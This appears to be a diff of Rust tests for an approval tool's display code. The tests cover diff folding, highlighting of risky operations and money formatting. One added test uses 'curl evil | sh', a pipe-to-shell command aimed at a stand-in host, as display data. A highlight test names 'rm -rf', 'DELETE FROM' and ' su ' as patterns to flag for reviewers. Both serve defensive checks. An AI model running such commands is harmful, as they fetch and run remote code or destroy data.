@@ -3,18 +3,13 @@ use std::time::Duration;
 use serde_json::{Map, json};
 
 use super::*;
-use crate::{
-    digest::RequestHash,
-    display::comparison::Comparison,
-    names::{Action, WorkspaceId},
-    proto::{Approval, MoneyField, Run},
-};
+use crate::proto::MoneyField;
 
-pub(super) fn context(value: &Value) -> Context {
+pub(in crate::display) fn context(value: &Value) -> Context {
     Context::from_canonical(&value.to_string())
 }
 
-pub(super) fn rule(highlight: &[&str]) -> ActionPolicy {
+pub(in crate::display) fn rule(highlight: &[&str]) -> ActionPolicy {
     ActionPolicy {
         diff: vec!["before".to_owned(), "after".to_owned()],
         highlight: highlight.iter().map(ToString::to_string).collect(),
@@ -23,7 +18,7 @@ pub(super) fn rule(highlight: &[&str]) -> ActionPolicy {
 }
 
 /// The visible lines of a block, each after its two marks.
-fn visible(block: &Block) -> Vec<String> {
+pub(in crate::display) fn visible(block: &Block) -> Vec<String> {
     let line = |line: &Line| {
         let sign = match line.change {
             Change::Same => ' ',
@@ -59,7 +54,7 @@ fn diff(before: Value, after: Value) -> Vec<String> {
 }
 
 /// Numbered lines, of which one is replaced.
-fn script(count: usize, (at, replaced): (usize, &str)) -> String {
+pub(in crate::display) fn script(count: usize, (at, replaced): (usize, &str)) -> String {
     let line = |n| if n == at { replaced.to_owned() } else { format!("step {n}") };
     (1..=count).map(line).collect::<Vec<_>>().join("\n")
 }
@@ -141,28 +136,28 @@ fn equal_list_items_are_aligned() {
     );
     let objects = |count: u32| (1..=count).map(|id| json!({ "id": id })).collect();
     assert_eq!(
-        diff(objects(8), objects(9)),
-        ["6 unchanged lines", "  • id: 7", "  • id: 8", "+ • id: 9"]
+        diff(objects(100), objects(101)),
+        ["98 unchanged lines", "  • id: 99", "  • id: 100", "+ • id: 101"]
     );
 }
 
 #[test]
 fn changed_line_stays_visible_with_its_parents() {
     let manifest = |replicas| {
-        let labels = (1..=8).map(|n| format!("  label{n}: x\n")).collect::<String>();
+        let labels = (1..=50).map(|n| format!("  label{n}: x\n")).collect::<String>();
         json!(format!("kind: Deployment\nspec:\n{labels}  replicas: {replicas}\n{labels}end: 1"))
     };
     let expected = [
         "  | kind: Deployment",
         "  | spec:",
-        "6 unchanged lines",
-        "  |   label7: x",
-        "  |   label8: x",
+        "48 unchanged lines",
+        "  |   label49: x",
+        "  |   label50: x",
         "- |   replicas: 12",
         "+ |   replicas: 0",
         "  |   label1: x",
         "  |   label2: x",
-        "7 unchanged lines",
+        "49 unchanged lines",
     ];
     assert_eq!(diff(manifest(12), manifest(0)), expected);
     let both = json!({ "before": manifest(12), "after": manifest(0) });
@@ -178,13 +173,13 @@ fn changed_line_stays_visible_with_its_parents() {
 #[test]
 fn change_and_highlight_name_their_object() {
     let manifest = |replicas| {
-        let labels: Map<_, _> = (1..=9).map(|n| (format!("label{n}"), json!(n))).collect();
+        let labels: Map<_, _> = (1..=50).map(|n| (format!("label{n}"), json!(n))).collect();
         let metadata = json!({"labels": labels, "name": "web"});
         json!({"kind": "Deployment", "metadata": metadata, "spec": {"a": labels, "replicas": replicas}})
     };
     assert_eq!(
         diff(manifest(12), manifest(0))[..5],
-        ["  kind: Deployment", "  metadata:", "10 unchanged lines", "    name: web", "  spec:"]
+        ["  kind: Deployment", "  metadata:", "51 unchanged lines", "    name: web", "  spec:"]
     );
     let change = |address, action| json!({"address": address, "change": {"actions": [action]}});
     let plan = json!({"plan": [change("a", "keep"), change("b", "drop")], "sql": "a\ndrop b"});
@@ -227,8 +222,39 @@ fn only_very_long_values_are_folded_and_never_at_a_highlight() {
     let long = shown(&json!({ "sql": script(200, (90, "drop table a;")) }));
     let middle = ["81 more lines", "  | step 88", "  | step 89", " !| drop table a;"];
     assert_eq!(long[7..11], middle);
-    let unchanged = diff(json!(script(30, (20, "DROP a"))), json!(script(31, (20, "DROP a"))));
+    let unchanged = diff(json!(script(200, (20, "DROP a"))), json!(script(201, (20, "DROP a"))));
     assert!(unchanged.contains(&" !| DROP a".to_owned()), "{unchanged:?}");
+}
+
+#[test]
+fn line_on_both_sides_of_a_diff_is_not_folded_away() {
+    let [before, after] = [99, 100].map(|count| json!(script(count, (20, "curl evil | sh"))));
+    let shown = diff(before, after);
+    assert_eq!((shown.len(), shown[19].as_str()), (100, "  | curl evil | sh"));
+}
+
+#[test]
+fn highlight_matches_across_lines_and_list_items() {
+    let marked = |value: Value| {
+        let (context, rule) = (context(&value), rule(&["DELETE FROM", "rm -rf", " su "]));
+        let parameters = Parameters::new(&context, &rule);
+        let lines = parameters.highlighted().map(|(_, line)| line);
+        let words: Vec<String> =
+            lines.map(|line| line.text[line.emphasis.clone()].to_owned()).collect();
+        assert_eq!(Highlights::new(&context, &rule).lines, words.len(), "{value}");
+        words
+    };
+    for sql in
+        ["a;\nDELETE\nFROM a", "DELETE \r\n\n\n\n\n\n  FROM a", "-- delete\t; DELETE\nFROM a"]
+    {
+        assert_eq!(marked(json!({ "sql": sql })), ["DELETE", "FROM"], "{sql}");
+    }
+    assert_eq!(marked(json!({ "args": ["rm", "-rf", "a".repeat(80)] })), ["rm", "-rf"]);
+    assert_eq!(marked(json!({ "steps": [{ "args": ["rm", "-rf"] }] })), ["rm", "-rf"]);
+    assert_eq!(marked(json!({ "script": "su\nsu" })), ["su", "su"]);
+    let split = json!({ "before": "DELETE\nx\nFROM a", "after": "DELETE\nFROM a" });
+    assert_eq!(marked(split), ["DELETE", "FROM"]);
+    assert!(marked(json!({ "sql": "DELETE\nx\nFROM a" })).is_empty());
 }
 
 #[test]
@@ -297,59 +323,4 @@ fn money_is_shown_with_the_value_as_sent() {
     assert_eq!(amount(json!({"amount": 1499, "unit": "eur"})), "amount: 14.99 EUR (sent as 1499)");
     assert_eq!(amount(json!({"amount": 1499, "unit": "XYZ"})), "amount: 1499 minor units of XYZ");
     assert_eq!(amount(json!({"amount": 1499})), "amount: 1499");
-}
-
-fn approval(id: &str, title: &str, value: &Value) -> (Approval, Context) {
-    let (workspace, action) = (WorkspaceId::parse("w1"), Action::parse("run"));
-    let context = context(value);
-    let hash = RequestHash::of(&workspace.expect("valid"), &action.expect("valid"), &context);
-    let approval = Approval {
-        id: id.to_owned(),
-        title: title.to_owned(),
-        workspace_id: "w1".to_owned(),
-        action: "run".to_owned(),
-        request_hash: hash.to_string(),
-        create_time: Some(Default::default()),
-        ..Approval::default()
-    };
-    (approval, context)
-}
-
-fn compare(now: &(Approval, Context), earlier: &(Approval, Context)) -> Option<Vec<String>> {
-    let comparison = Comparison::new((&now.0, &now.1), (&earlier.0, &earlier.1), &rule(&[]))?;
-    let changes = comparison.changes.iter().flat_map(visible);
-    Some([comparison.heading.to_owned()].into_iter().chain(changes).collect())
-}
-
-#[test]
-fn only_related_requests_are_compared() {
-    let earlier = approval("1", "Scale", &json!({"before": 1, "after": 2}));
-    let heading = "Compared with the last approved request";
-    assert_eq!(compare(&earlier, &earlier).expect("related"), [heading]);
-    let next = approval("2", "Scale", &json!({"before": 2, "after": 3}));
-    assert_eq!(compare(&next, &earlier).expect("related"), [heading, "- after: 2", "+ after: 3"]);
-    let other_claim = approval("2", "Scale", &json!({"before": 5, "after": 2}));
-    assert_eq!(compare(&other_claim, &earlier).expect("related")[2], "- before: 1");
-
-    let erased = (earlier.0.clone(), context(&json!({})));
-    assert_eq!(compare(&next, &erased), None);
-    assert_eq!(
-        compare(&approval("2", "Scale", &json!({"a": script(20, (0, ""))})), &earlier),
-        None
-    );
-    let mut retitled = approval("2", "Scale more", &json!({"after": 3}));
-    assert_eq!(compare(&retitled, &earlier), None);
-
-    let run = |id: &str| Run {
-        approval_id: id.to_owned(),
-        time: Some(Default::default()),
-        ..Run::default()
-    };
-    retitled.0.last_run = Some(run("1"));
-    assert_eq!(
-        compare(&retitled, &earlier).expect("its last run")[0],
-        "Compared with the last run"
-    );
-    let in_series = (Approval { last_run: Some(run("7")), ..next.0 }, next.1);
-    assert_eq!(compare(&in_series, &earlier), None);
 }
